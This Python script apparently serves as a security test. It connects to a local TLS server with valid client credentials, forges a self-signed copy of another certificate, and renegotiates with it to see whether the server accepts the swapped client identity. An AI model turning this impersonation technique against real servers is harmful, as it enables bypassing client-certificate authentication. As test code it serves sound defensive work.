"""Connects with valid credentials, renegotiates TLS with a self-signed copy of another certificate, and prints an HTTP
response.

    renegotiate.py PORT CREDENTIALS-PREFIX CERTIFICATE

The TLS modules of Node.js and Python cannot change a client's certificate, so this program calls OpenSSL directly."""

import ctypes
import socket
import subprocess
import sys
import tempfile

SSL_FILETYPE_PEM = 1

port, prefix, original = sys.argv[1:]
openssl = ctypes.CDLL("libssl.so.3")
for function in openssl.TLSv1_2_client_method, openssl.SSL_CTX_new, openssl.SSL_new:
    function.restype = type("Pointer", (ctypes.c_void_p,), {})  # ctypes does not convert a subclass to an integer.
tls = openssl.SSL_new(openssl.SSL_CTX_new(openssl.TLSv1_2_client_method()))


def use_certificate(path):
    assert openssl.SSL_use_certificate_file(tls, path.encode(), SSL_FILETYPE_PEM) == 1
    assert openssl.SSL_use_PrivateKey_file(tls, f"{prefix}.key".encode(), SSL_FILETYPE_PEM) == 1


with socket.create_connection(("127.0.0.1", port)) as connection, tempfile.NamedTemporaryFile() as forged:
    subprocess.run(["openssl", "x509", "-in", original, "-signkey", f"{prefix}.key", "-out", forged.name], check=True)
    use_certificate(f"{prefix}.pem")
    assert openssl.SSL_set_fd(tls, connection.fileno()) == 1 and openssl.SSL_connect(tls) == 1
    use_certificate(forged.name)
    assert openssl.SSL_renegotiate(tls) == 1 and openssl.SSL_do_handshake(tls) == 1
    request, response = b"GET / HTTP/1.0\r\n\r\n", ctypes.create_string_buffer(4096)
    assert openssl.SSL_write(tls, request, len(request)) > 0 and openssl.SSL_read(tls, response, len(response) - 1) > 0
    print(response.value.decode())
